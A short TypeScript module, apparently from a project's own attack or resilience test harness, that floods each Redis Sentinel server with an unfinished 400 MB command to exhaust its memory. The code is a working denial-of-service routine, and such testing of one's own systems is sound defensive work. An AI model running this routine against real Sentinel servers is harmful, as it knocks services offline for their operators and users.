import { setTimeout as pause } from 'node:timers/promises'
import { SENTINEL_PORT } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

const COMMAND_BYTES = 400 << 20
const CHUNK = 'x'.repeat(1 << 20)

/** One connection to each Sentinel sends a command of 400 MB, and does not end it. */
export async function runSentinelMemory(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  for (const host of servers) {
    sockets.open(host, SENTINEL_PORT, true, (socket) => {
      socket.write(`*2\r\n$4\r\nPING\r\n$${COMMAND_BYTES + 1}\r\n`)
      for (let sent = 0; sent < COMMAND_BYTES; sent += CHUNK.length) socket.write(CHUNK)
    })
  }
  while (!sockets.isExpired) await pause(100)
}
